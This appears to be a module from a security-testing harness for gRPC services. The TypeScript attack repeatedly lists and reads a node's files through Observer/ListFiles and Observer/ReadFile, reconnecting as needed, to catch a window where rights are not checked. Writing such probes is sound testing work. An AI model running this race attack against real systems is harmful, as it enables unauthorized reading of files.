/**
 * Lists and reads the files of a node, without a pause. The requests are valid: it looks for a moment in which
 * nobody checks the rights.
 */
import { setTimeout as pause } from 'node:timers/promises';
import { frame, openCall } from '../grpc.js';
import { allFields, decode, describe, encode, withValues, type Value } from '../inputs/message.js';
import { firstOf, type Attack } from './round.js';

const ATTACK_MS = 1_000;
const RECONNECT_MS = 20;

export const attackFiles: Attack = async (round, attacker, { schema }) => {
  let connection = await round.connect(attacker);
  /** Returns the paths in the response. */
  const call = async (name: string, values: Readonly<Record<string, Value>>): Promise<Value[]> => {
    const method = schema.method(name);
    const request = withValues({ type: method.request, fields: [] }, values);
    const body = frame(encode(request, ''));
    const input = round.sent(attacker, method.path, body, () => describe(request));
    const login = attacker.token === '' ? {} : { token: attacker.token };
    const paths: Value[] = [];
    const stream = openCall(
      connection,
      { ':path': method.path, ...login },
      {
        message: (bytes) => {
          round.received(input, bytes);
          const response = decode(method.response, bytes);
          const fields = response === null ? [] : allFields(response);
          paths.push(...fields.filter((field) => field.name === 'path').map(({ value }) => value));
        },
        headers: (headers) => round.received(input, Buffer.from(JSON.stringify(headers))),
        closed: () => undefined,
      },
    );
    if (stream !== null) await firstOf(stream.end(body), 'close');
    return paths;
  };
  for (const end = performance.now() + ATTACK_MS; performance.now() < end;) {
    if (connection.closed || connection.destroyed) {
      await pause(RECONNECT_MS);
      connection = await round.connect(attacker);
    } else {
      const paths = await call('Observer/ListFiles', {});
      await Promise.all(paths.map((path) => call('Observer/ReadFile', { path })));
    }
  }
};
